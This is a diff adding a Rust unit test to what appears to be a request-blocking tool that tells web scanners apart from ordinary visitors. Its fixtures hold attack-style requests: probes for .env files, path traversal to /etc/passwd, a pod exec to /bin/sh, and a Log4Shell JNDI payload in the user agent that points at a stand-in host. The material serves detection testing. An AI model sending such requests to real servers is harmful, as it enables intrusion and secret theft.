@@ -38,6 +38,29 @@ fn programs_may_search_for_an_attack_and_read_repositories() {
 }
 
 #[test]
+fn a_program_may_get_what_a_site_offers_and_a_scanner_gains_nothing_from_such_an_answer() {
+    for (text, status) in [
+        ("GET /install/.env.example", 200),
+        ("GET /w/api.php?action=query&srsearch=%2Fetc%2Fpasswd", 200),
+        ("GET /api/v1/namespaces/a/pods/b/exec?command=%2Fbin%2Fsh", 101),
+    ] {
+        assert_eq!(blocks(&by_program(&request(0, text, status))), NOBODY, "{text}");
+    }
+    let prompt = by_program(&request(2, "GET /dav/.env", 401));
+    assert_eq!(blocks(&(bare(0, "GET /dav/notes", 200) + &prompt)), NOBODY);
+    assert_eq!(blocks(&prompt), WEB_FOR_A_DAY);
+
+    let download = by_program(&request(2, "GET /.env.example", 200));
+    let offered = (visit() + &request(1, "GET /.env.example", 200)).replace(SOURCE, "192.0.2.9") + &download;
+    assert_eq!((blocks(&offered), refusable(&offered)), (Vec::new(), 0));
+    assert_eq!(blocks(&download), WEB_FOR_A_DAY);
+
+    assert_eq!(blocks(&by_program(&lines(0..2, |n| request(n, &format!("GET /{n}/.env"), 200)))), WEB);
+    let in_agent = request(0, "GET /a/b", 200).replace("Mozilla/5.0", "${jndi:ldap://a.example/b}");
+    assert_eq!(blocks(&in_agent), WEB_FOR_A_DAY);
+}
+
+#[test]
 fn no_page_costs_a_visitor_the_site() {
     for image in
         ["GET /N/.env", "GET /shellN.php", "GET /pageN?file=../../../../etc/passwd", "GET /appN/phpmyadmin/"]
